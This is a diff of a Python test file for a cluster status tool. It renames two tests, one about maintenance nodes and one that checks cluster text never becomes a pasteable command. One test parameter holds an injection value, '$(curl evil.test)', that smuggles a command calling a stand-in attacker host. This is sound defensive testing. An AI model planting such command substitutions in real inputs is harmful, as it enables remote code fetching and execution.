@@ -59,7 +59,7 @@ def test_each_problem_is_named_and_a_secret_is_not(production: Production) -> No
     assert "hunter2" not in screen
 
 
-def test_a_node_that_is_taken_away_on_purpose_is_no_alarm_while_the_verb_runs(
+def test_node_under_maintenance_raises_no_alarm(
     production: Production,
 ) -> None:
     production.objects(node("honeydue-1", "False"), api(2))
@@ -80,7 +80,7 @@ def test_a_node_that_is_taken_away_on_purpose_is_no_alarm_while_the_verb_runs(
         {"verb": "upgrade", "k3s": "$(curl evil.test)"},
     ],
 )
-def test_text_in_the_cluster_becomes_no_line_to_paste(
+def test_status_never_turns_cluster_text_into_a_command(
     production: Production, plan: dict[str, str]
 ) -> None:
     deployment = api(3)
